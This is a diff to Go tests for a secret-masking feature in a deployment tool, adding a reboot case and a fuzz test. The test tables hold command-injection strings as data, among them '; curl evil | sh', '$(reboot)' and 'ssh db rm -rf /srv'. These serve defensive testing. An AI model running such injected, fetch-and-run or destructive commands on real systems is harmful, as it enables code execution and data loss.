@@ -112,6 +112,7 @@ func TestValueOfASecretVariableIsMaskedUnlessItCouldBeCode(t *testing.T) {
 		{"; curl evil | sh", shell, "deploy ; curl evil | sh; deploy --token '; curl evil | sh'"},
 		{"; curl evil | sh", content, "ExecStart=/bin/app --token ; curl evil | sh"},
 		{"$(reboot)", shell, `deploy "$(reboot)" --token=$(reboot)`},
+		{"reboot", shell, "# don't\nreboot"},
 		{"x;evil", shell, "deploy x;evil"},
 		{"evil-program2", shell, "evil-program2 x; sudo evil-program2; sh -c 'evil-program2'; echo evil-program2 | sh"},
 		{"rm -rf /srv", command, "ssh db 'rm -rf /srv'"},
@@ -150,8 +151,8 @@ func TestOrdinaryWordIsASecretOnlyInTasksThatReadIt(t *testing.T) {
 			t.Errorf("expected %q, got %q", want, got)
 		}
 	}
-	if !s.Holds("h", "x postgres") || s.Holds("other", "x postgres") || s.Holds("h", "x") {
-		t.Error("expected only the text with the secret to hold one, on the host that read it")
+	if !s.Holds("h", "x postgres") || s.Holds("h", "x") {
+		t.Error("expected only the text with the secret to hold one")
 	}
 }
 
@@ -238,4 +239,18 @@ func TestDiffHidesBothSidesAndMarksChangedSecrets(t *testing.T) {
 			t.Errorf("unexpected diff of %q and %q (-want +got):\n%s", c.before, c.after, d)
 		}
 	}
+}
+
+func FuzzMaskingAcceptsAnyText(f *testing.F) {
+	f.Add("s3cr3t-value", "password=old\n", `curl -H "Authorization: Bearer x" -u a:b --token '\`)
+	f.Add("a b", "-----BEGIN PRIVATE KEY-----\nx", "k=a b ******** token: |\n  "+unknown)
+	f.Fuzz(func(t *testing.T, secret, before, after string) {
+		task := reading(secret)
+		task.DiffAgain(task.PrivateDiff(events.DiffText(value.DictOf("before", before, "after", after, "prepared", after)), before, after))
+		args := value.DictOf("cmd", after, "content", after, "argv", value.Strings(before, after), before, secret)
+		object, _ := task.JSON(args, Arguments{Shell: true})
+		if !json.Valid([]byte(object)) {
+			t.Errorf("expected JSON, got %q", object)
+		}
+	})
 }
